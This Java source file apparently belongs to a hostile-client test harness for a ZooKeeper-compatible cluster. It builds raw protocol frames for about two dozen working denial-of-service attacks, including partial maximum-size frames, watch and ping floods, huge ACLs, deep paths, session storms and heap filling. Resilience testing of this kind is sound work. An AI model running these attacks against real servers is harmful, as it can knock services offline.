package io.quorate.hostile;

import io.quorate.protocol.zookeeper.RawClient;
import io.quorate.protocol.zookeeper.RawClient.Body;
import java.io.IOException;
import java.nio.charset.StandardCharsets;
import java.util.ArrayList;
import java.util.Collections;
import java.util.List;

/** Attacks on the ZooKeeper port. */
final class ZooKeeperAttacks {
  private static final int CREATE = 1;
  private static final int DELETE = 2;
  private static final int GET_DATA = 4;
  private static final int SET_DATA = 5;
  private static final int GET_CHILDREN = 8;
  private static final int PING = 11;
  private static final int MULTI = 14;
  private static final int MULTI_READ = 22;
  private static final int AUTH = 100;
  private static final int SET_WATCHES = 101;
  private static final int SASL = 102;
  private static final int GET_ALL_CHILDREN_NUMBER = 104;
  private static final int ADD_WATCH = 106;
  private static final int CLOSE = -11;

  private static final int MAX_FRAME_BYTES = 0xfffff;
  private static final int EPHEMERAL = 1;
  private static final int EPHEMERAL_SEQUENTIAL = 3;
  private static final int SEQUENTIAL = 2;
  private static final byte[] OPEN_ACL =
      new Body().int32(1).int32(31).string("world").string("anyone").bytes();

  static final List<Attack> ALL =
      List.of(
          new Attack(
              "multi-read", "reads 1 MB 2,000 times in one request", ZooKeeperAttacks::multiRead),
          new Attack(
              "count-below",
              "pipelines requests to count the znodes of a large tree",
              ZooKeeperAttacks::countDescendants),
          new Attack(
              "list-children",
              "repeatedly lists many children and reads no replies",
              ZooKeeperAttacks::listChildren),
          new Attack(
              "half-frames",
              "sends a frame of the maximum size without its last byte",
              ZooKeeperAttacks::incompleteFrames),
          new Attack(
              "silent-connections",
              "opens thousands of connections and sends nothing",
              ZooKeeperAttacks::silentConnections),
          new Attack(
              "garbage", "sends random bytes as frames of every type", ZooKeeperAttacks::garbage),
          new Attack("sasl", "starts SASL on each new connection", ZooKeeperAttacks::sasl),
          new Attack(
              "million-watches",
              "watches 75,000 paths with each frame, on every connection",
              ZooKeeperAttacks::millionWatches),
          new Attack(
              "waiting-watches",
              "queues thousands of watch requests behind a large unread reply",
              ZooKeeperAttacks::waitingWatches),
          new Attack(
              "unread-events",
              "watches a busy znode from many connections and reads no event",
              ZooKeeperAttacks::unreadEvents),
          new Attack(
              "unread-changes",
              "rewrites a 1 MB znode while replies and events for older versions are unread",
              ZooKeeperAttacks::unreadChanges),
          new Attack(
              "many-identities",
              "keeps adding credentials to one session, then writes",
              ZooKeeperAttacks::manyIdentities),
          new Attack(
              "huge-acl",
              "creates znodes whose ACL has tens of thousands of entries",
              ZooKeeperAttacks::hugeAcl),
          new Attack(
              "deep-path",
              "creates the deepest possible chain of znodes",
              ZooKeeperAttacks::deepPath),
          new Attack(
              "session-storm",
              "opens a session for each connection, with the maximum timeout, and disconnects",
              ZooKeeperAttacks::sessionStorm),
          new Attack(
              "ephemeral-storm",
              "lets 1,000 sessions with ephemerals expire at once",
              ZooKeeperAttacks::ephemeralStorm),
          new Attack(
              "four-letter-words",
              "floods the port with four-letter words",
              ZooKeeperAttacks::fourLetterWords),
          new Attack(
              "largest-transactions",
              "sends multis that fill a frame with minimal operations",
              ZooKeeperAttacks::largestTransactions),
          new Attack(
              "sequential-creates",
              "creates sequential children of one parent, 1,000 at a time",
              ZooKeeperAttacks::sequentialCreates),
          new Attack(
              "quota-transaction",
              "creates and deletes a quota's statistics thousands of times in one transaction that"
                  + " fails",
              ZooKeeperAttacks::quotaTransaction),
          new Attack(
              "fill-the-heap",
              "creates 1 MB znodes until they are rejected",
              ZooKeeperAttacks::fillTheHeap),
          new Attack(
              "rewritten-megabytes",
              "creates 1 MB znodes until they are rejected, then keeps rewriting them",
              ZooKeeperAttacks::rewriteLargeZnodes),
          new Attack(
              "pings", "sends pings as fast as the port accepts them", ZooKeeperAttacks::pings));

  private ZooKeeperAttacks() {}

  private static byte[] create(String path, byte[] data, int flags) {
    return new Body().string(path).buffer(data).raw(OPEN_ACL).int32(flags).bytes();
  }

  private static byte[] path(String path) {
    return new Body().string(path).bool(false).bytes();
  }

  /** Creates a znode with 1 MB of data, close to the frame size limit. */
  private static void createLargeZnode(AttackContext context, String path) throws IOException {
    RawClient client = context.session(context.randomMember());
    client.request(1, CREATE, create(path, new byte[1_000_000], 0));
    client.readFrame();
  }

  /** Creates {@code parent} with 20,000 children. */
  private static void createManyChildren(AttackContext context, String parent) throws IOException {
    RawClient client = context.session(context.randomMember());
    client.request(1, CREATE, create(parent, new byte[0], 0));
    for (int i = 0; i < 20; i++) {
      var multi = new Body();
      for (int j = 0; j < 1_000; j++) {
        multi.int32(CREATE).bool(false).int32(-1);
        multi.raw(create(parent + "/a-child-with-a-name-" + (1_000 * i + j), new byte[0], 0));
      }
      client.request(2 + i, MULTI, multi.int32(-1).bool(true).int32(-1).bytes());
    }
    for (int i = 0; i < 21; i++) {
      client.readFrame();
    }
  }

  private static void multiRead(AttackContext context) throws Exception {
    createLargeZnode(context, "/big");
    var reads = new Body();
    for (int i = 0; i < 2_000; i++) {
      reads.int32(GET_DATA).bool(false).int32(-1).raw(path("/big"));
    }
    byte[] body = reads.int32(-1).bool(true).int32(-1).bytes();
    context.repeat(
        3,
        worker -> {
          RawClient client = context.session(context.randomMember());
          client.request(1, MULTI_READ, body);
          client.read();
          client.close();
        });
  }

  private static void countDescendants(AttackContext context) throws Exception {
    createManyChildren(context, "/wide");
    flood(context, GET_ALL_CHILDREN_NUMBER, new Body().string("/").bytes());
  }

  private static void listChildren(AttackContext context) throws Exception {
    createManyChildren(context, "/wide");
    flood(context, GET_CHILDREN, path("/wide"));
  }

  /** Repeats one request on 30 connections without reading the replies. */
  private static void flood(AttackContext context, int op, byte[] body)
      throws InterruptedException {
    context.repeat(
        30,
        worker -> {
          RawClient client = context.session(context.randomMember());
          while (context.isActive()) {
            client.request(1, op, body);
          }
        });
  }

  private static void incompleteFrames(AttackContext context) throws Exception {
    byte[] partialFrame = new byte[MAX_FRAME_BYTES + 3];
    partialFrame[1] = 0x0f;
    partialFrame[2] = (byte) 0xff;
    partialFrame[3] = (byte) 0xff;
    context.runConcurrently(
        600,
        worker -> {
          // Half of the workers send before the handshake, half after it.
          RawClient client =
              worker % 2 == 0
                  ? context.zooKeeper(context.randomMember())
                  : context.session(context.randomMember());
          client.sendBytes(partialFrame);
          context.awaitDeadline();
        });
    context.awaitDeadline();
  }

  private static void silentConnections(AttackContext context) throws Exception {
    context.repeat(4, worker -> context.zooKeeper(context.randomMember()));
  }

  private static void garbage(AttackContext context) throws Exception {
    context.repeat(
        4,
        worker -> {
          RawClient client = context.session(context.randomMember());
          client.setReadTimeout(50);
          for (int i = 0; i < 20; i++) {
            client.request(i, context.random(110) - 2, context.randomBytes(context.random(200)));
          }
          client.send(context.randomBytes(context.random(8)));
          client.read();
          client.close();
        });
  }

  private static void sasl(AttackContext context) throws Exception {
    context.repeat(
        4,
        worker -> {
          RawClient client = context.session(context.randomMember());
          client.request(1, SASL, new Body().buffer(new byte[0]).bytes());
          RawClient.Frame reply = client.readFrame();
          if (context.isActive() && (reply == null || reply.error() != 0)) {
            context.reportViolation(
                "a client that starts SASL is rejected, and would reconnect forever");
          }
          client.request(2, CLOSE, new byte[0]);
          client.read();
          client.close();
        });
  }

  private static void millionWatches(AttackContext context) throws Exception {
    context.repeat(
        16,
        worker -> {
          RawClient client = context.session(context.randomMember());
          for (int round = 0; context.isActive(); round++) {
            var paths = new ArrayList<String>();
            for (int i = 0; i < 75_000; i++) {
              paths.add("/" + Integer.toString(round * 75_000 + i, 36) + (char) ('a' + worker));
            }
            var none = List.<String>of();
            client.request(
                -8,
                SET_WATCHES,
                new Body().int64(0).strings(none).strings(paths).strings(none).bytes());
            client.readFrame();
          }
        });
  }

  private static void waitingWatches(AttackContext context) throws Exception {
    createLargeZnode(context, "/big");
    var reads = new Body();
    for (int i = 0; i < 50; i++) {
      reads.int32(GET_DATA).bool(false).int32(-1).raw(path("/big"));
    }
    byte[] read = reads.int32(-1).bool(true).int32(-1).bytes();
    var none = List.<String>of();
    byte[] watches =
        new Body()
            .int64(0)
            .strings(none)
            .strings(Collections.nCopies(2_600, "/a"))
            .strings(none)
            .bytes();
    context.runConcurrently(
        60,
        worker -> {
          RawClient client = context.session(context.randomMember(), 40_000);
          client.request(1, MULTI_READ, read);
          while (context.isActive()) {
            client.request(-8, SET_WATCHES, watches);
          }
        });
    context.awaitDeadline();
  }

  private static void unreadEvents(AttackContext context) throws Exception {
    RawClient busy = context.session(context.randomMember());
    String path = "/busy-" + "x".repeat(16_000);
    busy.request(1, CREATE, create(path, new byte[0], 0));
    busy.readFrame();
    for (int i = 0; i < 100 && context.isActive(); i++) {
      RawClient watcher = context.session(context.randomMember(), 40_000);
      watcher.request(1, ADD_WATCH, new Body().string(path).int32(0).bytes());
      watcher.readFrame();
    }
    for (int i = 0; context.isActive(); i++) {
      busy.request(i, SET_DATA, new Body().string(path).buffer(new byte[0]).int32(-1).bytes());
      busy.readFrame();
    }
  }

  private static void unreadChanges(AttackContext context) throws Exception {
    createLargeZnode(context, "/rewritten");
    RawClient small = context.session(context.randomMember());
    small.request(1, CREATE, create("/small", new byte[0], 0));
    small.readFrame();
    for (int i = 0; i < 20; i++) {
      RawClient watcher = context.session(context.randomMember(), 40_000);
      // Unread replies block the events that are queued behind them.
      for (int j = 0; j < 10; j++) {
        watcher.request(j, GET_DATA, path("/rewritten"));
      }
      watcher.request(11, ADD_WATCH, new Body().string("/small").int32(0).bytes());
    }
    byte[] largeWrite =
        new Body().string("/rewritten").buffer(new byte[1_000_000]).int32(-1).bytes();
    byte[] emptyWrite = new Body().string("/small").buffer(new byte[0]).int32(-1).bytes();
    while (context.isActive()) {
      small.request(1, SET_DATA, largeWrite);
      small.request(2, SET_DATA, emptyWrite);
      small.readFrame();
      small.readFrame();
    }
  }

  private static void manyIdentities(AttackContext context) throws Exception {
    context.repeat(
        4,
        worker -> {
          RawClient client = context.session(context.randomMember());
          for (int i = 0; context.isActive(); i++) {
            String credentials = worker + "-" + i + "x".repeat(2_000) + ":secret";
            client.request(
                -4,
                AUTH,
                new Body()
                    .int32(0)
                    .string("digest")
                    .buffer(credentials.getBytes(StandardCharsets.UTF_8))
                    .bytes());
            if (client.read() == null) {
              return;
            }
            if (i % 100 == 99) {
              client.request(i, CREATE, create("/identities-", new byte[0], EPHEMERAL_SEQUENTIAL));
              client.read();
            }
          }
        });
  }

  private static void hugeAcl(AttackContext context) throws Exception {
    var acl = new Body().int32(40_000);
    for (int i = 0; i < 40_000; i++) {
      acl.int32(31).string("ip").string("10." + i % 250 + ".1.1");
    }
    byte[] entries = acl.bytes();
    context.repeat(
        2,
        worker -> {
          RawClient client = context.session(context.randomMember());
          for (int i = 0; context.isActive(); i++) {
            String path = "/acl-" + worker + "-" + i;
            client.request(
                i, CREATE, new Body().string(path).buffer(null).raw(entries).int32(0).bytes());
            for (int j = 0; j < 200; j++) {
              client.request(j, GET_DATA, path(path));
            }
            for (int j = 0; j < 201; j++) {
              client.read();
            }
          }
        });
  }

  private static void deepPath(AttackContext context) throws Exception {
    RawClient client = context.session(context.randomMember());
    client.request(0, ADD_WATCH, new Body().string("/d").int32(1).bytes());
    var path = new StringBuilder();
    while (context.isActive()) {
      var multi = new Body();
      for (int bytes = 0; bytes < 900_000; bytes += path.length() + 60) {
        path.append("/d");
        multi.int32(CREATE).bool(false).int32(-1).raw(create(path.toString(), new byte[0], 0));
      }
      client.request(1, MULTI, multi.int32(-1).bool(true).int32(-1).bytes());
      if (client.read() == null) {
        return;
      }
    }
  }

  private static void sessionStorm(AttackContext context) throws Exception {
    context.repeat(8, worker -> context.session(context.randomMember(), Integer.MAX_VALUE).close());
  }

  private static void ephemeralStorm(AttackContext context) throws Exception {
    context.runConcurrently(
        1_000,
        worker -> {
          RawClient client = context.session(context.randomMember());
          for (int i = 0; i < 100; i++) {
            client.request(i, CREATE, create("/storm-", new byte[100], EPHEMERAL_SEQUENTIAL));
          }
          for (int i = 0; i < 100; i++) {
            client.read();
          }
          client.close();
        });
    context.awaitDeadline();
  }

  private static void fourLetterWords(AttackContext context) throws Exception {
    String[] words = {"stat", "mntr", "srvr", "conf", "envi", "ruok", "dump", "wchp", "dirs"};
    context.repeat(
        8,
        worker -> {
          try (RawClient client = context.zooKeeper(context.randomMember())) {
            client.sendBytes(
                words[context.random(words.length)].getBytes(StandardCharsets.US_ASCII));
            client.readText();
          }
        });
  }

  private static void largestTransactions(AttackContext context) throws Exception {
    RawClient first = context.session(context.randomMember());
    first.request(1, CREATE, create("/t", new byte[0], 0));
    first.readFrame();
    var multi = new Body();
    for (int i = 0; i < 45_000; i++) {
      multi.int32(SET_DATA).bool(false).int32(-1);
      multi.string("/t").buffer(null).int32(-1);
    }
    byte[] body = multi.int32(-1).bool(true).int32(-1).bytes();
    context.repeat(
        2,
        worker -> {
          RawClient client = context.session(context.randomMember());
          while (context.isActive()) {
            client.request(1, MULTI, body);
            if (client.read() == null) {
              return;
            }
          }
        });
  }

  private static void sequentialCreates(AttackContext context) throws Exception {
    context.repeat(
        4,
        worker -> {
          RawClient client = context.session(context.randomMember());
          while (context.isActive()) {
            for (int i = 0; i < 1_000; i++) {
              client.request(i, CREATE, create("/sequence-", new byte[0], SEQUENTIAL));
            }
            for (int i = 0; i < 1_000; i++) {
              if (client.read() == null) {
                return;
              }
            }
          }
        });
  }

  private static void quotaTransaction(AttackContext context) throws Exception {
    String quota = "/zookeeper/quota/q";
    RawClient first = context.session(context.randomMember());
    first.request(1, CREATE, create("/q", new byte[0], 0));
    first.readFrame();
    for (int i = 0; i < 20; i++) {
      first.request(1, CREATE, create("/q/" + i, new byte[0], 0));
      first.readFrame();
    }
    first.request(1, CREATE, create(quota, new byte[0], 0));
    first.readFrame();
    byte[] limits = "count=100000,bytes=-1".getBytes(StandardCharsets.UTF_8);
    first.request(1, CREATE, create(quota + "/zookeeper_limits", limits, 0));
    first.readFrame();
    var multi = new Body();
    String stats = quota + "/zookeeper_stats";
    for (int i = 0; i < 4_900; i++) {
      multi.int32(CREATE).bool(false).int32(-1).raw(create(stats, new byte[0], 0));
      multi.int32(DELETE).bool(false).int32(-1).string(stats).int32(-1);
    }
    multi.int32(DELETE).bool(false).int32(-1).string("/not-there").int32(-1);
    byte[] body = multi.int32(-1).bool(true).int32(-1).bytes();
    context.repeat(
        2,
        worker -> {
          RawClient client = context.session(context.randomMember());
          client.request(1, MULTI, body);
          client.read();
          client.close();
        });
  }

  private static void fillTheHeap(AttackContext context) throws Exception {
    context.repeat(
        4,
        worker -> {
          RawClient client = context.session(context.randomMember());
          while (context.isActive()) {
            client.request(1, CREATE, create("/fill-", new byte[1_000_000], EPHEMERAL_SEQUENTIAL));
            if (client.read() == null) {
              return;
            }
          }
        });
  }

  private static void rewriteLargeZnodes(AttackContext context) throws Exception {
    context.repeat(
        4,
        worker -> {
          RawClient client = context.session(context.randomMember());
          var paths = new ArrayList<String>();
          for (int i = 0; i < 100; i++) {
            paths.add("/again-" + worker + "-" + i);
            client.request(1, CREATE, create(paths.getLast(), new byte[1_000_000], EPHEMERAL));
            client.readFrame();
          }
          for (int i = 0; context.isActive(); i++) {
            client.request(
                1,
                SET_DATA,
                new Body()
                    .string(paths.get(i % paths.size()))
                    .buffer(new byte[1_000_000])
                    .int32(-1)
                    .bytes());
            client.readFrame();
          }
        });
  }

  private static void pings(AttackContext context) throws Exception {
    context.repeat(
        8,
        worker -> {
          RawClient client = context.session(context.randomMember());
          var pings = new ArrayList<RawClient.Request>();
          for (int i = 0; i < 500; i++) {
            pings.add(new RawClient.Request(-2, PING, new byte[0]));
          }
          while (context.isActive()) {
            client.requests(pings);
            for (int i = 0; i < 500; i++) {
              if (client.read() == null) {
                return;
              }
            }
          }
        });
  }
}
